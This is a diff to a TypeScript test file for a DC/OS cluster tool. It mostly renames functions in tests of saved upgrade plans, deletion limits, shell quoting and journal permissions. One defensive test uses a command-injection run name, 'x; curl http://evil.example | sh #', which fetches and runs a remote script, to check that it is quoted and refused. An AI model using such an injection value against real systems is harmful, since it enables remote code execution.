@@ -3,21 +3,21 @@ import { chmod, mkdir, writeFile } from 'node:fs/promises'
 import { dirname, join } from 'node:path'
 import { setImmediate as immediately } from 'node:timers/promises'
 import { describe, expect, test } from 'vitest'
-import { restoreSubtreePlan } from '../../runbooks/restore-subtree.ts'
+import { buildRestoreSubtreePlan } from '../../runbooks/restore-subtree.ts'
 import type { Host } from '../../src/clients/ssh/host.ts'
-import { quote } from '../../src/clients/ssh/quote.ts'
-import { fold } from '../../src/engine/state.ts'
+import { shellQuote } from '../../src/clients/ssh/quote.ts'
+import { replayRunEvents } from '../../src/engine/state.ts'
 import { planUpgrade } from '../../src/operations/upgrade/plan.ts'
 import type { Action, BackupSource } from '../../src/plan/actions.ts'
-import { limitDeletions, planDifferences } from '../../src/plan/compare.ts'
+import { limitDeletions, listPlanDifferences } from '../../src/plan/compare.ts'
 import type { DcosPlan } from '../../src/plan/dcos-plan.ts'
 import { parsePlan } from '../../src/plan/dcos-plan.ts'
-import { performers } from '../../src/runs/actions.ts'
-import { refuseWhatOthersCanWrite } from '../../src/runs/journal-owner.ts'
+import { actionHandlers } from '../../src/runs/actions.ts'
+import { assertJournalIsPrivate } from '../../src/runs/journal-owner.ts'
 import { resumeRun } from '../../src/runs/resume.ts'
-import { planAgain, readSavedPlan } from '../../src/runs/saved-plan.ts'
-import { directoryStore } from '../../src/store/directory.ts'
-import { fakeWorld } from '../utils/fake-world.ts'
+import { readSavedPlan, replanAndCompare } from '../../src/runs/saved-plan.ts'
+import { createDirectoryStore } from '../../src/store/directory.ts'
+import { fakeContext } from '../utils/fake-world.ts'
 import { scratch } from '../utils/scratch.ts'
 import { everyAction, everyPart } from './every-part.ts'
 
@@ -25,9 +25,9 @@ describe('an upgrade from a saved plan', () => {
   const scriptText = 'echo "ERROR: Expecting to upgrade DC/OS from 2.1.1 to 2.2.1. Version found on node: $found"\n'
 
   async function saved(change: (text: string) => string = text => text) {
-    const fake = fakeWorld({ store: directoryStore(scratch()), agents: 1 })
+    const fake = fakeContext({ store: createDirectoryStore(scratch()), agents: 1 })
     for (const name of ['m1', 'm2', 'm3', 'a1']) Object.assign(fake.node(name), { script: scriptText })
-    const plan = await planUpgrade(fake.world, { scriptUrl: 'http://bootstrap.example/upgrade.sh' }, 'ann')
+    const plan = await planUpgrade(fake.ctx, { scriptUrl: 'http://bootstrap.example/upgrade.sh' }, 'ann')
     const path = join(scratch(), 'plan.json')
     const text = JSON.stringify(plan)
     await writeFile(path, change(text))
@@ -38,7 +38,7 @@ describe('an upgrade from a saved plan', () => {
     const { fake, plan, read } = await saved()
     fake.leaders({ mesos: 'm2', marathon: 'm3', zookeeper: 'm3' })
 
-    const now = await planAgain(fake.world, await read())
+    const now = await replanAndCompare(fake.ctx, await read())
 
     expect(now).not.toEqual(plan)
     expect(JSON.stringify(now)).toContain('"name":"marathon/info.json","what":"marathon-info","from":"m3"')
@@ -50,21 +50,21 @@ describe('an upgrade from a saved plan', () => {
     )
     expect(wasChanged).toBe(true)
 
-    expect(await planAgain(fake.world, await read())).toEqual(plan)
+    expect(await replanAndCompare(fake.ctx, await read())).toEqual(plan)
   })
 
   test('is refused when it accepts what need not be accepted', async () => {
     const more = '"accepted":[{"what":"undocumented-path","by":"ann","reason":"sure"}]'
     const { fake, read } = await saved(text => text.replace('"accepted":[]', more))
 
-    await expect(planAgain(fake.world, await read())).rejects.toThrow('undocumented-path is in the plan')
+    await expect(replanAndCompare(fake.ctx, await read())).rejects.toThrow('undocumented-path is in the plan')
   })
 
   test('of 0.1.0, which does not say its options, is run with those that do the same', async () => {
     const old = await saved(text => text.replace(/,"madeFrom":\{[^}]*\}/, ''))
     expect(old.wasChanged).toBe(true)
 
-    expect(await planAgain(old.fake.world, await old.read())).toEqual(old.plan)
+    expect(await replanAndCompare(old.fake.ctx, await old.read())).toEqual(old.plan)
   })
 
   test('of 0.4.0, which has no second backup, is run without one', async () => {
@@ -75,7 +75,7 @@ describe('an upgrade from a saved plan', () => {
     })
     expect(old.plan.stages.map(({ id }) => id)).toContain('backup-2')
 
-    expect((await planAgain(old.fake.world, await old.read())).stages).toEqual(withoutSecondBackup(old.plan))
+    expect((await replanAndCompare(old.fake.ctx, await old.read())).stages).toEqual(withoutSecondBackup(old.plan))
   })
 
   test('without anything to do, of another command, or with options beside it is not used', async () => {
@@ -97,7 +97,7 @@ test('a mirror deletes no znode that was created after the plan was shown, which
     identity: null,
   }
   const plan = (removesUpTo: string, preview: string): DcosPlan =>
-    restoreSubtreePlan(
+    buildRestoreSubtreePlan(
       { cluster: everyPart.cluster, masters: ['m1'] },
       { source, at: null, path: '/a', into: '/a', how: 'mirror', removesUpTo },
       [preview],
@@ -107,7 +107,7 @@ test('a mirror deletes no znode that was created after the plan was shown, which
   const limitsOf = (run: DcosPlan) => JSON.stringify(run).match(/(?<="removesUpTo":")[^"]+/g)
   const [shown, now] = [plan('0x9f', 'Deleted: 1.'), plan('0x100', 'Deleted: 2.')]
 
-  expect(planDifferences(shown, now)).toEqual([])
+  expect(listPlanDifferences(shown, now)).toEqual([])
   expect(limitsOf(limitDeletions(shown, now))).toEqual(['0x9f', '0x9f'])
   expect(limitsOf(limitDeletions(now, shown))).toEqual(['0x9f', '0x9f'])
 })
@@ -139,7 +139,7 @@ describe('a hostile string', () => {
       sent.push(...(await scriptsOf(evil)))
     }
 
-    expect(sent.filter(text => text.includes(quote(hostile)))).not.toEqual([])
+    expect(sent.filter(text => text.includes(shellQuote(hostile)))).not.toEqual([])
     expect(sent.filter(text => text.includes(hostile))).toEqual([])
   })
 })
@@ -172,7 +172,7 @@ function replaced<T>(value: T, path: string, by: string): T {
 /** What root is given to run when an action is carried out on nodes that answer nothing. */
 async function scriptsOf(action: Action): Promise<readonly string[]> {
   const sent: string[] = []
-  const { world } = fakeWorld({ store: directoryStore(scratch()) })
+  const { ctx } = fakeContext({ store: createDirectoryStore(scratch()) })
   const tired = new AbortController()
   const host: Host = {
     name: 'm1',
@@ -193,10 +193,10 @@ async function scriptsOf(action: Action): Promise<readonly string[]> {
     http: () => Promise.reject(new Error('this node serves nothing')),
     put: async () => {},
   }
-  const listening = { ...world, hosts: { ...world.hosts, host: async () => host } }
-  const context = { run: 'run-1', part: 'a', attempt: 1, token: 1, signal: tired.signal, say: () => {} }
-  const performer: { look: unknown; perform: unknown } = performers[action.do]
-  for (const does of [performer.look, performer.perform])
+  const listening = { ...ctx, hosts: { ...ctx.hosts, host: async () => host } }
+  const context = { run: 'run-1', part: 'a', attempt: 1, token: 1, signal: tired.signal, log: () => {} }
+  const performer: { probe: unknown; perform: unknown } = actionHandlers[action.do]
+  for (const does of [performer.probe, performer.perform])
     if (typeof does === 'function') await Promise.resolve(does(action, listening, context)).catch(() => {})
   return sent
 }
@@ -210,19 +210,19 @@ describe('a journal', () => {
   }
 
   test('that only its owner can write may be continued', async () => {
-    await expect(refuseWhatOthersCanWrite(await runFolder())).resolves.toBeUndefined()
+    await expect(assertJournalIsPrivate(await runFolder())).resolves.toBeUndefined()
   })
 
   test('whose run has no proper name is refused, and that name is no command in the advice', async () => {
     const run = 'x; curl http://evil.example | sh #'
     const by = { user: 'ann', host: 'control', pid: 1, token: 1 }
-    const state = fold([{ event: 'run-started', run, plan: everyPart, by }])
+    const state = replayRunEvents([{ event: 'run-started', run, plan: everyPart, by }])
     if (!state) throw new Error('a run that was started has a state')
     const known = { run: 'run-1', folder: await runFolder(), state, startedAt: '', lastAt: '' }
 
-    await expect(resumeRun(fakeWorld().world, known, [], {})).rejects.toMatchObject({
+    await expect(resumeRun(fakeContext().ctx, known, [], {})).rejects.toMatchObject({
       message: expect.stringContaining('is not used'),
-      next: expect.arrayContaining([expect.stringContaining(`dcosctl run abandon ${quote(run)} --lost`)]),
+      next: expect.arrayContaining([expect.stringContaining(`dcosctl run abandon ${shellQuote(run)} --lost`)]),
     })
   })
 
@@ -235,7 +235,7 @@ describe('a journal', () => {
     const folder = await runFolder()
     await chmod(which(folder), 0o770)
 
-    await expect(refuseWhatOthersCanWrite(folder)).rejects.toMatchObject({
+    await expect(assertJournalIsPrivate(folder)).rejects.toMatchObject({
       code: 'REFUSED',
       message: expect.stringContaining('can be written by others'),
     })
